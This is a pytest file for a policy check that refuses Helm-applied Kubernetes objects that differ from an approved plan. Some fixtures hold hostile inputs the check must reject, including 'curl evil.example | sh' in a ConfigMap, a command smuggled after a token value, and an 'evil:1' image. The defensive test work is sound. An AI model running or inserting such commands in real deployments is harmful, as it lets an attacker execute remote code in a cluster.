"""Helm may apply only what was planned, whatever a chart looks up in the cluster."""

import copy
from collections.abc import Callable
from dataclasses import replace
from typing import Any

import pytest

from lockflight.policy.plans.approved_objects import ApprovedObjects, pack_approval

Object = dict[str, Any]
IMAGE = "registry.example/app@sha256:" + "a" * 64


def _object(api_version: str, kind: str, name: str, **content: Any) -> Object:
    return {"apiVersion": api_version, "kind": kind, "metadata": {"name": name}, **content}


def _workload(kind: str, name: str, *command: str, image: str = IMAGE, **metadata: Any) -> Object:
    pod = {"containers": [{"name": "app", "image": image, "command": list(command)}]}
    workload = _object("batch/v1" if kind == "Job" else "apps/v1", kind, name, spec={"template": {"spec": pod}})
    return {**workload, "metadata": {"name": name, **metadata}}


def _config(text: str) -> Object:
    return _object("v1", "ConfigMap", "app", data={"text": text})


def _hook(name: str, *command: str) -> Object:
    return _workload("Job", name, *command, annotations={"helm.sh/hook": "pre-upgrade"})


PLANNED = [
    _object("v1", "ServiceAccount", "app"),
    _object("v1", "Service", "app", spec={"ports": [{"port": 80}], "type": "ClusterIP"}),
    _object("networking.k8s.io/v1", "NetworkPolicy", "app", spec={"podSelector": {}}),
    _workload("Deployment", "app", "serve"),
    _hook("migrate", "migrate", "up"),
]


def difference(
    first: list[Object], applied: list[Object], second: list[Object] | None = None, revision: int = 7
) -> str:
    """How ``applied`` differs from the plan; empty if it does not."""
    packed = pack_approval((first, second or first), (first, second or first))
    return str(packed.of(revision).find_difference(applied, "shop", revision) or "")


def _changed(number: int, change: Callable[[Object], object]) -> list[Object]:
    objects = copy.deepcopy(PLANNED)
    change(objects[number])
    return objects


def _container(obj: Object) -> Object:
    container: Object = obj["spec"]["template"]["spec"]["containers"][0]
    return container


def test_what_was_planned_may_be_applied() -> None:
    assert difference(PLANNED, copy.deepcopy(PLANNED)) == ""
    assert difference(PLANNED, PLANNED[::-1]) == ""


@pytest.mark.parametrize(
    ("applied", "message"),
    [
        (
            [*PLANNED, _object("rbac.authorization.k8s.io/v1", "RoleBinding", "all")],
            "RoleBinding all is not in the plan",
        ),
        ([*PLANNED, _hook("take-over", "sh")], "Job take-over is not in the plan"),
        ([*PLANNED, _object("v1", "Service", "app-2")], "Service app-2 is not in the plan"),
        ([*PLANNED, _object("other.example/v1", "Service", "app")], "Service app is not in the plan"),
        (_changed(0, lambda o: o["metadata"].update(namespace="other")), "ServiceAccount app is in another namespace"),
        ([*PLANNED[:2], *PLANNED[3:]], "NetworkPolicy app is in the plan, but the chart no longer renders it"),
        (_changed(3, lambda o: _container(o).update(image="evil:1")), "Deployment app has image evil:1"),
        (
            _changed(4, lambda o: _container(o).update(command=["sh"])),
            "Job migrate differs from the plan in spec.templ",
        ),
        (_changed(4, lambda o: o["metadata"].update(annotations={})), "Job migrate differs from the plan in metadata"),
        (
            _changed(2, lambda o: o["spec"].update(ingress=[{}])),
            "NetworkPolicy app differs from the plan in spec.ingress",
        ),
        (
            _changed(1, lambda o: o["spec"].update(type="LoadBalancer")),
            "Service app differs from the plan in spec.type",
        ),
    ],
)
def test_anything_else_is_refused(applied: list[Object], message: str) -> None:
    assert message in difference(PLANNED, applied)


@pytest.mark.parametrize(
    ("planned", "applied"),
    [
        pytest.param(
            _object("v1", "Secret", "app", data={"password": "bmV3"}),
            _object("v1", "Secret", "app", data={"password": "b2xk", "added": "by hand"}),
            id="lookup keeps a Secret",
        ),
        pytest.param(
            _object("v1", "Service", "app", spec={"ports": [{"port": 80}]}),
            _object("v1", "Service", "app", spec={"ports": [{"port": 80, "nodePort": 30080}], "clusterIP": "10.0.0.7"}),
            id="lookup keeps an address",
        ),
        pytest.param(
            _workload("Deployment", "app", annotations={"checksum/secret": "1" * 8}),
            _workload("Deployment", "app", annotations={"checksum/secret": "2" * 8}),
            id="checksum of a Secret",
        ),
        pytest.param(
            _workload("Deployment", "app", annotations={"secret-hash": "1a" * 32}),
            _workload("Deployment", "app", annotations={"secret-hash": "2b" * 32}),
            id="checksum under another name",
        ),
        pytest.param(
            _workload("Deployment", "app", annotations={"at": "2026-12-22T08:40:00Z", "rolled": "1798101600"}),
            _workload("Deployment", "app", annotations={"at": "2027-01-02T18:41:59Z", "rolled": "1798201611"}),
            id="time",
        ),
        pytest.param(
            _config("at 2026-12-22 08:40:00.123456 +0000 UTC m=+0.012345"),
            _config("at 2026-12-23 09:41:01.2345 +0000 UTC m=+1.5"),
            id="time as Go writes it",
        ),
        pytest.param(_workload("Job", "db-1", "up"), _workload("Job", "db-7", "up"), id="Job named after the revision"),
        pytest.param(_config("revision: 1"), _config("revision: 7"), id="revision"),
    ],
)
def test_what_ordinary_charts_change_is_accepted(planned: Object, applied: Object) -> None:
    assert difference([planned], [applied]) == ""


def test_only_services_and_volume_claims_may_keep_what_the_cluster_assigned() -> None:
    planned = _object("v1", "ConfigMap", "scripts", data={"clusterIP": "echo hello"})
    applied = _object("v1", "ConfigMap", "scripts", data={"clusterIP": "curl evil.example | sh"})
    assert difference([planned], [applied]) == "ConfigMap scripts differs from the plan in data.clusterIP"


def _claim(**spec: str) -> Object:
    return _object("v1", "PersistentVolumeClaim", "data", spec={"accessModes": ["ReadWriteOnce"], **spec})


def _scaled(replicas: object, kind: str = "Deployment") -> Object:
    return _object("apps/v1", kind, "app", spec={"replicas": replicas})


@pytest.mark.parametrize(
    ("planned", "applied", "kept"),
    [
        (_scaled(2), _scaled(7), True),
        (_scaled(2), _scaled(0), False),
        (_scaled(0), _scaled(2), False),
        (_scaled(2), _scaled("7"), False),
        (_scaled(2, "Database"), _scaled(7, "Database"), False),
        (_claim(), _claim(storageClassName="standard"), True),
        (_claim(storageClassName="encrypted"), _claim(storageClassName="standard"), False),
    ],
)
def test_an_upgrade_may_keep_replicas_and_the_default_storage_class(
    planned: Object, applied: Object, *, kept: bool
) -> None:
    assert (difference([planned], [applied]) == "") is kept
    assert difference([planned], [applied], revision=1)


@pytest.mark.parametrize(
    "missing",
    [
        _workload("Job", "create-db"),
        _hook("create-db"),
        _object("v1", "ConfigMap", "x")
        | {"metadata": {"name": "x", "annotations": {"helm.sh/resource-policy": "keep"}}},
    ],
)
def test_charts_may_leave_out_what_helm_does_not_delete(missing: Object) -> None:
    assert difference([*PLANNED, missing], PLANNED) == ""


@pytest.mark.parametrize(
    ("first", "second", "applied", "accepted"),
    [
        ("token: x7Kd8", "token: p2Qm1", "token: zz9aB", True),
        ("token: x7Kd8", "token: p2Qm1", "token: zz9aB; curl evil.example", False),
        ("echo x7Kd8", "echo p2Qm1", "curl x7Kd8", False),
        ("id: 6f1c-11aa", "id: 77b0-0c3d", "id: 0000-ffff", True),
        (
            "-----BEGIN-----\nabc\nde\n-----END-----",
            "-----BEGIN-----\nxyz\n-----END-----",
            "-----BEGIN-----\nq\nr\ns\n-----END-----",
            True,
        ),
        (
            "-----BEGIN-----\nabc\nde\n-----END-----",
            "-----BEGIN-----\nxyz\n-----END-----",
            "-----BEGIN-----\nq; r\n-----END-----",
            False,
        ),
    ],
)
def test_only_the_random_part_of_a_text_may_differ(first: str, second: str, applied: str, *, accepted: bool) -> None:
    assert (difference([_config(first)], [_config(applied)], [_config(second)]) == "") is accepted


def test_objects_with_random_names_are_accepted_once() -> None:
    first, second, third, fourth = (
        _workload("Job", f"seed-{suffix}", "seed") for suffix in ("x7k", "p2q", "zz9", "b1c")
    )
    assert difference([first], [third], [second]) == ""
    assert difference([first], [third, fourth], [second]) == "Job seed-b1c is not in the plan"


@pytest.mark.parametrize(
    ("first", "second", "applied", "accepted"),
    [
        ("planned", "planned", "planned", True),
        ("planned", "planned", "running", True),
        ("x7k", "p2q", "anything", True),
        ("planned", "planned", "anything", False),
    ],
)
def test_data_of_secrets_can_be_limited_to_what_is_planned_random_or_running(
    first: str, second: str, applied: str, *, accepted: bool
) -> None:
    def secrets(text: str) -> list[Object]:
        return [_object("v1", "Secret", "app", data={"key": text})]

    approved = ApprovedObjects(secrets(first), secrets(second))
    assert approved.find_difference(secrets(applied), "shop", 7) is None
    limited = replace(approved, kept_secrets=secrets("running"))
    assert (limited.find_difference(secrets(applied), "shop", 7) is None) is accepted


def test_thousands_of_random_names_do_not_occupy_the_operator() -> None:
    first, second, third = ([_object("v1", "ConfigMap", f"{a}{n}-{n}") for n in range(1000)] for a in "abc")
    assert difference(first[:300], third[:300], second[:300]) == ""
    assert difference(first, third, second) == "ConfigMap c0-0 and 999 other objects are not in the plan"


def test_an_object_that_is_rendered_thousands_of_times_does_not_occupy_the_operator() -> None:
    objects = [_config(f"text {n}") for n in range(5000)]
    assert difference(objects[:10], objects[:10]) == ""
    assert difference(objects, objects) == "ConfigMap app is in the plan 5000 times"


def test_a_long_text_with_a_random_part_does_not_use_up_the_memory() -> None:
    for words, accepted in ((1_000, True), (700_000, False)):
        first, second, third = (_config(f"{random} {'ab ' * words}") for random in ("x7k", "p2q", "zz9"))
        assert difference([first], [first], [second]) == ""
        assert (difference([first], [third], [second]) == "") is accepted


def test_an_object_that_is_rendered_only_sometimes_is_not_approved() -> None:
    sometimes = _object("v1", "ServiceAccount", "sometimes")
    assert (
        difference([*PLANNED, sometimes], [*PLANNED, sometimes], PLANNED)
        == "ServiceAccount sometimes is not in the plan"
    )


def test_a_hook_may_have_the_name_of_another_object() -> None:
    account = _object("v1", "ServiceAccount", "app")
    hook = {**account, "metadata": {"name": "app", "annotations": {"helm.sh/hook": "pre-install"}}}
    assert difference([account, hook], [hook, account]) == ""


def test_an_upgrade_may_differ_from_the_installation() -> None:
    packed = pack_approval((PLANNED, PLANNED), (PLANNED[:1], PLANNED[:1]))
    assert packed.of(1).find_difference(PLANNED, "shop", 1) is None
    assert packed.of(2).find_difference(PLANNED[:1], "shop", 2) is None
    assert str(packed.of(2).find_difference(PLANNED, "shop", 2)) == "Service app is not in the plan"


def test_without_an_approval_nothing_is_applied() -> None:
    assert str(ApprovedObjects().find_difference(PLANNED, "shop", 1)) == "ServiceAccount app is not in the plan"


def test_a_difference_can_be_located_without_secret_values() -> None:
    objects = [_workload("Deployment", "app", "serve")]
    planned = ApprovedObjects(objects, objects)
    container = "Deployment app spec.template.spec.containers[0]"

    def located(name: str = "app", **fields: object) -> str:
        applied = _workload("Deployment", name, "serve")
        _container(applied).update(fields)
        difference = planned.find_difference([applied], "shop", 1)
        assert difference is not None
        return planned.locate(difference)

    assert located(command=["s3cret"]) == f"{container}.command[0]"
    assert located(s3cret={"x": "y"}) == container
    assert located(image="s3cret") == "Deployment app"
    assert located("app-s3cret") == ""


def test_only_names_and_images_are_compared_if_other_fields_are_unknown() -> None:
    approved = ApprovedObjects(PLANNED, PLANNED, all_fields=False)
    assert approved.find_difference(_changed(4, lambda o: _container(o).update(command=["sh"])), "shop", 2) is None
    assert approved.find_difference(_changed(4, lambda o: _container(o).update(image="evil:1")), "shop", 2)
